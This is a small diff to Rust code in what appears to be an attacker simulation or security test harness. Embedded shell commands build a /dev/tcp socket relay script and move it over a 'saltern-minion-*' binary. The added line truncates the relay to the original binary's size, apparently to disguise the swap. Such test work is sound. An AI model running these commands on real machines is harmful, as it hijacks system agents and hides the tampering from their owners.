@@ -55,6 +55,7 @@ impl Attacker {
              printf '%s\\n' '#!/bin/bash' 'exec 3<>/dev/tcp/127.0.0.1/{port}' 'cat <&3 &' \
                  'exec cat >&3' > relay
              chmod 700 relay
+             truncate -r saltern-minion-* relay
              mv relay saltern-minion-*"
         ))?;
 
